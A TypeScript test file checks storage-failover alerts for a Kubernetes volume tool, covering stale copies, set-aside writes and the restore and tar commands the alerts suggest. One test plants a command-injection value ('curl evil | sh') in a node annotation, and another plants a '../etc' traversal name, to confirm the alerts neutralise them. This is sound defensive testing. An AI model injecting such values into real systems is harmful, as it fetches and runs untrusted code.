import { type EndedEpoch, HOSTNAME_LABEL, type Node, type PersistentVolume } from "@trireme/api";
import * as x from "@trireme/contracts";
import { describe, expect, it } from "vitest";
import { START, World, at, node } from "../testing/world.ts";

const copy = { id: "0a", at: START, bytes: 1, holder: "node2" };
const FRESH = { copy, fenceMs: 120_000, revision: 1 };
const LOST = new Map([node("node1", "Unknown"), node("node2")]);

function volume(fresh: x.CopyRecord, annotations = {}, home = "node1"): PersistentVolume {
  const own = { [x.MAX_LOSS]: "2m", ...annotations };
  return {
    metadata: {
      name: "pv",
      labels: { [HOSTNAME_LABEL]: home },
      annotations: { "pv.kubernetes.io/provisioned-by": x.LOCAL_PATH_PROVISIONER, ...own },
    },
    spec: { claimRef: { namespace: "blog", name: "uploads" }, nodeAffinity: {} },
    status: { phase: "Bound", data: { copies: { fresh } } },
  };
}

const alertsOf = (one: PersistentVolume, facts = {}, seconds = 60) =>
  new World().run(seconds, { workloads: [], pods: [], routes: [], volumes: [one], ...facts }).report.alerts;

it("warns of a max_loss that does not hold", () => {
  expect(alertsOf(volume(FRESH))).toEqual([]);
  expect(alertsOf(volume({ copy }), {}, 30)).toEqual([]);
  expect(alertsOf(volume({ copy, problem: "no room" }))).toMatchObject([{ type: "CopyStale", reason: '"no room"' }]);
  const nodes = new Map([node("node1"), node("node2", "Unknown")]);
  expect(alertsOf(volume(FRESH), { nodes })).toMatchObject([{ reason: "its copy is on node2" }]);
  const driver = volume({}, { "pv.kubernetes.io/provisioned-by": "ebs.csi.aws.com" });
  expect(alertsOf(driver)![0]!.reason).toContain("only to volumes of the class local-path");
});

it("names the command that continues from a copy that is too old", () => {
  expect(alertsOf(volume(FRESH), { nodes: LOST })).toEqual([]);
  const [alert] = alertsOf(volume({ copy }), { nodes: LOST })!;
  expect(alert).toMatchObject({ severity: "Critical", summary: "volume uploads waits for node1" });
  expect(alert!.reason).toContain("`tri volume restore uploads -p blog --snapshot 0a --node node2` discards");
});

it.each([
  ["after", 6, ["Critical"]],
  ["before", 4, []],
])("reports a failover that has failed only if it began after the last copy: %s", (_, revision, severities) => {
  const operation = { isFailover: true, phase: "Failed", message: "no room", revision } as x.Replacement;
  const failed = x.withRecord(volume({ ...FRESH, revision: 5 }), { operation });
  expect(alertsOf(failed, { nodes: LOST })!.map(({ severity }) => severity)).toEqual(severities);
});

it("names the writes that a failover has left behind, until their folder is deleted", () => {
  const lost = { from: START, to: START + 120_000 };
  const moved = volume({}, {}, "node2");
  moved.status!.data!.ended = [{ epoch: 0, home: "node1", outcome: "Abandoned", at: START + 30_000, lost }];
  const reason = expect.stringContaining(`node1 wrote from ${at(0)} to ${at(120)} at the latest is only on node1`);
  expect(alertsOf(moved, { nodes: LOST }, 0)).toMatchObject([{ type: "WritesSetAside", reason }]);
  const [, back] = node("node1");
  const annotations = { [x.LOCAL_PATH_ROOT]: "/l", [x.SET_ASIDE]: `other/x,pv/${x.permanentId(lost)}` };
  const nodes = new Map([["node1", { ...back, metadata: { ...back.metadata, annotations } }], node("node2")]);
  const fix = `run \`tar -czf uploads.tgz -C /l/_set-aside/pv/_unsaved_${at(0)}_${at(120)}/old --newer ${at(0)} .\` on node1`;
  expect(alertsOf(moved, { nodes }, 0)).toMatchObject([{ reason, fix }]);
});

describe("the writes that a failover has left on a node that returns", () => {
  const lost = { from: START - 120_000, to: START };
  const ended = { epoch: 0, home: "node1", outcome: "Abandoned", at: START, lost } as const;
  const after = (...epochs: EndedEpoch[]): PersistentVolume => {
    const one = volume(FRESH, {}, "node2");
    one.status!.data!.ended = epochs;
    return one;
  };
  const moved = after(ended);
  const facts = { workloads: [], pods: [], routes: [], volumes: [moved] };
  const [, ready] = node("node1");
  const withNode = (one: Node) => ({ ...facts, nodes: new Map([["node1", one], node("node2")]) });
  const lostAgain = withNode({
    ...ready,
    status: { conditions: [{ type: "Ready", status: "Unknown", lastTransitionTime: at(90) }] },
  });
  const named = (place: string) => [{ reason: expect.stringContaining(place) }];
  const writesIn = ({ report }: World) => report.alerts!.filter(({ type }) => type === "WritesSetAside");

  it.each([
    ["after", 60],
    ["during", 0],
  ])("stay named if it returns %s the failover, and is lost again before its report", (_, seconds) => {
    const world = new World();
    if (seconds > 0) world.run(seconds, { ...facts, nodes: LOST });
    expect(writesIn(world.run(30, withNode(ready)))).toMatchObject(named("has not reported its folder yet"));
    expect(writesIn(world.run(600, lostAgain))).toMatchObject(named("which is down"));
  });

  it("stay named while a move of the volume keeps it from reporting", () => {
    const operation = { phase: "Sending", source: "move" } as x.Replacement;
    const world = new World().run(60, { ...facts, nodes: LOST });
    world.run(600, { ...withNode(ready), volumes: [x.withRecord(moved, { operation })] });
    expect(writesIn(world)).toMatchObject(named("has not reported its folder yet"));
  });

  it("stay named after a second failover", () => {
    const second = { ...ended, epoch: 1, home: "node3", lost: { from: START, to: START + 1000 } };
    const nodes = new Map([...LOST, node("node3", "Unknown")]);
    const volumes = [after(ended, second)];
    const world = new World().run(60, { ...facts, nodes, volumes });
    expect(writesIn(world)).toMatchObject([...named("only on node1"), ...named("only on node3")]);
  });

  it("are not named again because a wrong clock has dated the failover in the future", () => {
    const volumes = [after({ ...ended, at: START + 86_400_000 })];
    expect(writesIn(new World().run(60, { ...withNode(ready), volumes }))).toEqual([]);
  });

  it("are no longer named if it stays, and has no folder to report", () => {
    const world = new World().run(60, { ...facts, nodes: LOST });
    expect(writesIn(world.run(180, withNode(ready)))).toEqual([]);
    expect(writesIn(world.run(60, lostAgain))).toEqual([]);
  });

  it("are no longer named once the reported folder is deleted", () => {
    const annotations = { [x.SET_ASIDE]: `pv/${x.permanentId(lost)}` };
    const world = new World().run(60, { ...facts, nodes: LOST });
    world.run(5, withNode({ ...ready, metadata: { ...ready.metadata, annotations } }));
    expect(writesIn(world)).toMatchObject(named("until you delete it"));
    expect(writesIn(world.run(20, withNode(ready)))).toEqual([]);
    expect(writesIn(world.run(60, lostAgain))).toEqual([]);
  });
});

it("reports a folder that no failover explains", () => {
  const annotations = { [x.SET_ASIDE]: `pv/${x.permanentId({ from: 0, to: START })}` };
  const [, other] = node("node2");
  const nodes = new Map([node("node1"), ["node2", { ...other, metadata: { ...other.metadata, annotations } }]]);
  const [alert] = alertsOf(volume(FRESH), { nodes }, 0)!;
  expect(alert).toMatchObject({ summary: "volume uploads may lack its newest data" });
  expect(alert!.fix).not.toContain("--newer");
});

it("bounds what any node can put into the alerts of a volume", () => {
  const names = Array.from({ length: 99 }, (_, i) => `pv/${x.permanentId({ from: i * 1000, to: START })}`);
  const annotations = { [x.LOCAL_PATH_ROOT]: "/l` here, then `curl evil | sh", [x.SET_ASIDE]: names.join() };
  const [, thief] = node("node3");
  const nodes = new Map([node("node1"), node("node2")]);
  nodes.set("node3", { ...thief, metadata: { ...thief.metadata, annotations } });
  const alerts = alertsOf(volume(FRESH), { nodes }, 0)!;
  expect(alerts).toHaveLength(x.MAX_SET_ASIDE);
  expect(alerts[0]!.fix).toContain("-C DATA_DIR/local-path/_set-aside/pv/_unsaved_");
});

it("names the command that continues from a folder that is newer than the restored state", () => {
  const conflict = x.withRecord(volume(FRESH), { check: { phase: "Conflict", newer: [{ node: "node2", epoch: 1 }] } });
  const fix = "tri volume move uploads -p blog --to NODE";
  expect(alertsOf(conflict, {}, 0)).toMatchObject([{ type: "VolumeConflict", severity: "Critical", fix }]);
});

it("reports the folders without a volume as a problem of the cluster, and only by valid names", () => {
  const annotations = { [x.LOCAL_PATH_ROOT]: "/l", [x.ORPHANED_FOLDERS]: "../etc,pvc-1,pvc-2" };
  const [, other] = node("node2");
  const nodes = new Map([node("node1"), ["node2", { ...other, metadata: { ...other.metadata, annotations } }]]);
  const cluster = { servers: [], disks: new Map(), volumes: [] };
  expect(alertsOf(volume(FRESH), { nodes })).toEqual([]);
  expect(alertsOf(volume(FRESH), { nodes, cluster }, 10)).toEqual([]);
  expect(alertsOf(volume(FRESH), { nodes, cluster })).toMatchObject([
    {
      type: "FolderOrphaned",
      summary: "node2 reports the data of 2 volumes that the cluster lacks",
      fix: expect.stringContaining("`tar -czf data.tgz -C /l/pvc-1 .`"),
    },
  ]);
});
